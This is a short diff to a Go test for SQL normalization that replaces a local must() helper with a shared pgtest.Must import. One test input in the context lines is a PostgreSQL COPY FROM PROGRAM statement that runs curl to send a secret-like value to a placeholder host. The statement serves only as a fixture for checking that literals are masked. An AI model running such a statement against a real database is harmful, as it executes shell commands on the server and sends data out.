@@ -7,6 +7,8 @@ import (
 	"testing"
 
 	"pgregory.net/rapid"
+
+	"github.com/dbbot/dbbot/ops/testkit/pgtest"
 )
 
 func TestNormalizedSQLReplacesLiteralsAndComments(t *testing.T) {
@@ -33,7 +35,7 @@ func TestNormalizedSQLReplacesLiteralsAndComments(t *testing.T) {
 		"COPY t FROM PROGRAM 'curl http://x?k=secret' ": "COPY t FROM PROGRAM ?",
 	} {
 		var got NormalizedSQL
-		if err := json.Unmarshal(must(json.Marshal(sql)), &got); err != nil || string(got) != want {
+		if err := json.Unmarshal(pgtest.Must(json.Marshal(sql)), &got); err != nil || string(got) != want {
 			t.Errorf("%q: got %q, want %q (%v)", sql, got, want, err)
 		}
 	}
